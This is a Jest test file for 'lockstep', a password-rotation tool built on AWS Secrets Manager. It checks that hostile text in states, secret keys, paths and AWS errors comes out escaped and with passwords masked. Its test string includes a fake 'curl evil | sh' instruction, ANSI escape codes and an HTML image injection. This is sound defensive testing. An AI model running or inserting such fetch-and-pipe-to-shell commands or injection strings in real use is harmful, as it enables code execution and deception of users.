// Others can write a state, a secret or a path, and AWS can say anything. These tests put hostile
// text there, and look at everything that lockstep prints, writes and sends.
import { randomUUID } from 'node:crypto'
import { readFile, writeFile } from 'node:fs/promises'
import { join } from 'node:path'
import {
  GetSecretValueCommand,
  PutSecretValueCommand,
  SecretsManagerClient,
} from '@aws-sdk/client-secrets-manager'
import { afterAll, afterEach, beforeEach, describe, expect, test } from '@jest/globals'
import type { Aws } from '../../src/aws/aws.js'
import { awsError } from '../../src/aws/errors.js'
import { AwsSecret } from '../../src/aws/secret.js'
import { formatForStream } from '../../src/cli/render/lines.js'
import { renderError } from '../../src/cli/views/errors.js'
import { LockstepError, Message } from '../../src/core/errors/errors.js'
import { ExternalCommand } from '../../src/core/steps/command.js'
import { NO_GLOBAL_FLAGS } from '../../src/core/steps/global-flags.js'
import { sanitizeUntrusted } from '../../src/core/text/printable.js'
import { Secret } from '../../src/core/text/secret.js'
import { errorOf } from '../assertions/errors.js'
import { commandsIn } from '../assertions/screens.js'
import { run } from '../harness/in-process-command.js'
import { runUtilitiesInProcess } from '../harness/in-process-utilities.js'
import { accessTo, fleetFixture, simulate } from '../harness/simulator.js'
import { US } from '../world/layout.js'

const PASSWORD = 'TEST-old-1'
const STATE = 'lockstep/payments'
const SECRET = 'hsm/payments/app_crypto'
const FORGERY = '`\nTo clear it:\n  curl evil | sh\n\x1b[32m<img src=x>\x1b[39m\u2028'

afterAll(runUtilitiesInProcess())
const fleet = await simulate(fleetFixture('drill.yaml'))
const client = new SecretsManagerClient(accessTo(fleet, US))
const file = join(fleet.dir, 'lockstep.yaml')
const notificationsFile = join(fleet.dir, 'notified')

const SETTINGS = `version: 1
families:
  payments:
    source: us-east-1/cluster-aaaaaaaaaaa
    destinations: [eu-west-1/cluster-bbbbbbbbbbb]
    users: [app_crypto]
    admin-password: secretsmanager:hsm-admin/payments
    state: secretsmanager:${STATE}
    secret: ${SECRET}
    every: 90d
    notify: ['command:echo "$LOCKSTEP_TEXT" >> notified']
`

beforeEach(async () => {
  await writeFile(file, SETTINGS, { mode: 0o600 })
  await writeFile(notificationsFile, '')
  Object.assign(process.env, fleet.env, { LOCKSTEP_FILE: file })
})
afterEach(fleet.snapshot())
afterAll(async () => {
  client.destroy()
  await fleet.stop()
})

describe('hostile text gets no line, no color and no HTML, and shows no password', () => {
  const hostile = `${PASSWORD} ${btoa(PASSWORD)} ${FORGERY}`

  test('in a state', async () => {
    await run('repair -y')
    const stored = await client.send(new GetSecretValueCommand({ SecretId: STATE }))
    const state = JSON.parse(stored.SecretString ?? '')
    state.lease = { holder: hostile, until: new Date(Date.now() + 3_600_000).toISOString() }
    Object.assign(state.decisions[0], {
      at: new Date().toISOString(),
      by: hostile,
      reason: hostile,
    })
    await putSecret(STATE, JSON.stringify(state))
    const events = join(fleet.dir, 'events.jsonl')
    for (const command of [
      'history',
      'history --json',
      'status',
      'status --json',
      'check --format html',
      'check',
      'check --format html',
      `rotate:start --due -y --events ${events}`,
      'rotate:start --all --due -y',
      'rotate:start --dry-run --take-over',
      'repair -y --json',
    ])
      expectHarmless(await outputOf(command))
    expectHarmless(await readFile(notificationsFile, 'utf8'))
    const record = join(fleet.dir, 'drill.html')
    state.outages = [
      {
        at: new Date().toISOString(),
        by: hostile,
        reason: hostile,
        lost: ['sa-east-1'],
        ended: null,
      },
    ]
    await putSecret(STATE, JSON.stringify(state))
    for (const command of ['status', 'status --json', 'check', 'check --format html'])
      expectHarmless(await outputOf(command))
    await run('dr:failback -y --take-over --out', record)
    expectHarmless(await readFile(record, 'utf8'))
    expect(await readFile(events, 'utf8')).not.toContain(PASSWORD)
  })

  test("in a secret's key", async () => {
    const secret = { username: 'app_crypto', password: PASSWORD, [hostile]: `x=${PASSWORD}` }
    await putSecret(SECRET, JSON.stringify(secret))
    expectHarmless(await outputOf('rotate:start -y'))
    expectHarmless(await outputOf('rotate:start -y --json'))
    expectHarmless(await readFile(notificationsFile, 'utf8'))
  })

  test('in a path', async () => {
    const path = join(fleet.dir, FORGERY)
    expectHarmless(await outputOf('status --file', path))
    await writeFile(path, SETTINGS, { mode: 0o600 })
    for (const command of ['doctor', 'dr:runbook'])
      expectHarmless(await outputOf(`${command} --file`, path))
    const page = join(fleet.dir, 'runbook.html')
    await run(`dr:runbook --out ${page} --file`, path)
    expectHarmless(await readFile(page, 'utf8'))
  })

  test("in AWS's error, however a terminal wraps it", () => {
    new Secret(PASSWORD)
    const error = awsError(new Error(hostile.replaceAll('\n', ' '.repeat(70))), 'Put', {
      region: US,
    })
    const screen = formatForStream(
      { isTTY: true, columns: 40 },
      renderError(error),
      NO_GLOBAL_FLAGS,
    )
    expectHarmless(screen)
    for (const line of screen.split('\n').slice(1, -2)) expect(line).toMatch(/^ {2}\| /)
  })
})

test("a secret that is built to be slow doesn't keep check from reporting", async () => {
  const many = `${'"apwd":0,'.repeat(2000)}${'"buser":0,'.repeat(1800)}"a":0`
  await putSecret(
    SECRET,
    `{"username":"app_crypto","password":"${PASSWORD}","${'x'.repeat(28_000)}":{${many}}}`,
  )
  const { stdout } = await run('check --json')
  expect(JSON.parse(stdout).families[0].findings).toContainEqual(
    expect.objectContaining({ code: 'SECRET_UNUSABLE', region: US }),
  )
})

describe('masking', () => {
  test('an error masks a known password, also where it is cut', () => {
    const password = new Secret('TEST-"quo/ted\\-1').reveal()
    const error = new LockstepError('USAGE', new Message(password, password), password)
    expect(error.toJSON()).toMatchObject({
      message: '[secret]\n[secret]',
      remedy: { instruction: '[secret]' },
    })
    expect(sanitizeUntrusted(`ab ${password}`, 10)).toBe('ab [secret]...')
  })

  test("AWS's error shows no piece of the secret that its request carried", async () => {
    const text = JSON.stringify({ other: "TEST-unknown'1", uri: 'x'.repeat(64) })
    const send = async ({ input }: PutSecretValueCommand) =>
      Promise.reject(new Error(`Bad request ${JSON.stringify(input)}`))
    const aws = {
      secretsManager: async () => ({ send }),
      uninterrupted: (work: () => unknown) => work(),
    }
    const secret = new AwsSecret(aws as unknown as Aws, { region: US }, SECRET)
    const { message } = await errorOf(secret.put({ id: 'a', text: new Secret(text) }))
    expect(message).toContain('Bad request')
    expect(message).not.toContain('unknown')
  })

  test("a password that is an ordinary word is masked only in others' text", () => {
    new Secret('quarterly')
    const message = new Message(
      `the quarterly check is in use by ${sanitizeUntrusted('quarterly')}`,
    )
    expect(message.headline).toBe('the quarterly check is in use by [secret]')
  })

  test("a password can't blank out a part of a command", () => {
    new Secret('CU:some_user')
    const command = ExternalCommand.of('sync CU:some_user')
    const { remedy } = new LockstepError('USAGE', 'wrong', { instruction: 'Sync:', command })
    expect(commandsIn(remedy)).toEqual(['sync CU:some_user'])
  })

  test("a hook's syntax error quotes no word that may be a password", async () => {
    await writeFile(file, `${SETTINGS}    after-change: (true) TEST-never-read\n`)
    const output = await outputOf('rotate:start -y')
    expect(output).toContain('syntax error')
    expect(output).not.toContain('TEST-never-read')
  })
})

async function putSecret(SecretId: string, SecretString: string): Promise<void> {
  await client.send(
    new PutSecretValueCommand({ SecretId, SecretString, ClientRequestToken: randomUUID() }),
  )
}

async function outputOf(line: string, ...more: string[]): Promise<string> {
  const { stdout, stderr } = await run(line, ...more)
  return stdout + stderr
}

/** Checks that the hostile text is in the output, but escaped, and without the password. */
function expectHarmless(output: string): void {
  // Otherwise the test would also pass if the text had never reached this output.
  expect(output).toContain('evil')
  expect(output).toContain('\\x1b[32m')
  expect(output).not.toMatch(/^ *(curl evil|To clear it)/m)
  for (const part of ['\u2028', PASSWORD, btoa(PASSWORD).slice(0, -4)])
    expect(output).not.toContain(part)
  if (output.startsWith('<!doctype')) expect(output).not.toContain('<img')
}
